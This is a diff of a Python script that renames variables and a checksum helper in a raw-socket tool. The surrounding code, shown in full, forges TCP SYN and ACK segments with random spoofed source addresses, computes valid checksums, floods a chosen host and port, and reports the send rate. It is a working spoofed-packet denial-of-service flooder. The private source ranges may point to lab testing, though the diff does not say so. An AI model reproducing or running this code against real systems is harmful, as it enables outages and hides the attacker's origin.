@@ -12,7 +12,7 @@ SYN, ACK = 0x02, 0x10
 HEADER = struct.Struct("!HHIIBBHHH")
 
 
-def ones_sum(data: bytes) -> int:
+def ones_complement_sum(data: bytes) -> int:
     total: int = sum(struct.unpack(f"!{len(data) // 2}H", data))
     total = (total & 0xFFFF) + (total >> 16)
     return (total & 0xFFFF) + (total >> 16)
@@ -28,19 +28,19 @@ class Forger:
         self.version = ipaddress.ip_address(address).version
         self._to = ipaddress.ip_address(address).packed
         self._port = port
-        self._chance = random.Random(seed)
+        self._rng = random.Random(seed)
 
     def source(self) -> tuple[bytes, int]:
-        bits, size = self._chance.getrandbits(23), 4 if self.version == 4 else 16
-        start = b"\x0a" if size == 4 else b"\xfd\xff" + self._chance.randbytes(11)
-        return start + (0x800000 | bits).to_bytes(3, "big"), self._chance.randrange(1024, 65536)
+        bits, size = self._rng.getrandbits(23), 4 if self.version == 4 else 16
+        start = b"\x0a" if size == 4 else b"\xfd\xff" + self._rng.randbytes(11)
+        return start + (0x800000 | bits).to_bytes(3, "big"), self._rng.randrange(1024, 65536)
 
     def segment(self, source: bytes, port: int, flags: int) -> bytes:
-        guess = self._chance.getrandbits(32) if flags == ACK else 0
-        sequence = self._chance.getrandbits(32)
+        guess = self._rng.getrandbits(32) if flags == ACK else 0
+        sequence = self._rng.getrandbits(32)
         words = [port, self._port, sequence, guess, 0x50, flags, 64240, 0, 0]
         pseudo = source + self._to + struct.pack("!HH", socket.IPPROTO_TCP, HEADER.size)
-        words[7] = 0xFFFF - ones_sum(pseudo + HEADER.pack(*words))
+        words[7] = 0xFFFF - ones_complement_sum(pseudo + HEADER.pack(*words))
         return self._ip(source) + HEADER.pack(*words)
 
     def _ip(self, source: bytes) -> bytes:
@@ -60,14 +60,14 @@ def main() -> None:
     host, _, port = options.at.rpartition(":")
     forger = Forger(host.strip("[]"), int(port), options.seed)
     family = socket.AF_INET if forger.version == 4 else socket.AF_INET6
-    with socket.socket(family, socket.SOCK_RAW, socket.IPPROTO_RAW) as mouth:
-        mouth.connect((host.strip("[]"), 0))
+    with socket.socket(family, socket.SOCK_RAW, socket.IPPROTO_RAW) as sock:
+        sock.connect((host.strip("[]"), 0))
         began_s = time.monotonic()
         for number in range(options.count):
             source, source_port = forger.source()
-            mouth.send(forger.segment(source, source_port, SYN))
+            sock.send(forger.segment(source, source_port, SYN))
             if number % 100 < 100 * options.acks:
-                mouth.send(forger.segment(source, source_port, ACK))
+                sock.send(forger.segment(source, source_port, ACK))
         sys.stdout.write(f"{options.count / (time.monotonic() - began_s):.0f}\n")
 
 
